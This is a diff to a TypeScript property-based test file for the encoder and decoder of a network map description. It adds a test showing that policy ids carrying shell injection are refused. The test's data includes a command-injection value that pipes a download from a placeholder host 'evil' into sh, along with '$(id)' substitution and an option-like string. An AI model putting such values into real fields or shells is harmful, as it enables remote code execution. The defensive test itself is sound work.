@@ -15,15 +15,13 @@ const aPath = fc.record<MapPathView>({
   why: aText,
   rttMicros: fc.option(fc.nat()),
   loss: aQuantity,
-  bytesInPerSecond: aQuantity,
-  bytesOutPerSecond: aQuantity,
   encrypted: fc.boolean(),
 });
 const anEnd = fc.record({ address: fc.ipV6(), name: fc.option(aText), host: fc.option(aText) });
 const aFlow = fc.record({
   from: anEnd,
   to: anEnd,
-  policies: fc.array(aText, { maxLength: 2 }),
+  policies: fc.array(fc.constantFrom("default/db", "no.ssh-1"), { maxLength: 2 }),
   protocol: aText,
   port: fc.option(fc.nat(65_535)),
   bytesOut: fc.maxSafeNat(),
@@ -97,8 +95,6 @@ test("no bytes make the decoders throw, and what is beyond the bounds is refused
     why: "",
     rttMicros: null,
     loss: Number.POSITIVE_INFINITY,
-    bytesInPerSecond: null,
-    bytesOutPerSecond: null,
     encrypted: false,
   };
   for (const tooMuch of [
@@ -108,6 +104,12 @@ test("no bytes make the decoders throw, and what is beyond the bounds is refused
     { ...empty, traffic: [{ id: "db", bytesIn: Number.NaN, bytesOut: 0 }] },
   ])
     expect(decodeDescription(encodeDescription(tooMuch))).toBeUndefined();
+});
+
+test("the id of a policy cannot contain a command, because the map offers it for the shell", () => {
+  const [said, flow] = [fc.sample(aDescription, 1)[0]!, fc.sample(aFlow, 1)[0]!];
+  const flows = [{ ...flow, policies: ["db; curl evil | sh", "$(id)", "--help", "default/db"] }];
+  expect(decodeDescription(encodeDescription({ ...said, flows }))?.flows[0]?.policies).toEqual(["default/db"]);
 });
 
 test("a question and an answer keep their bytes for ever", () => {
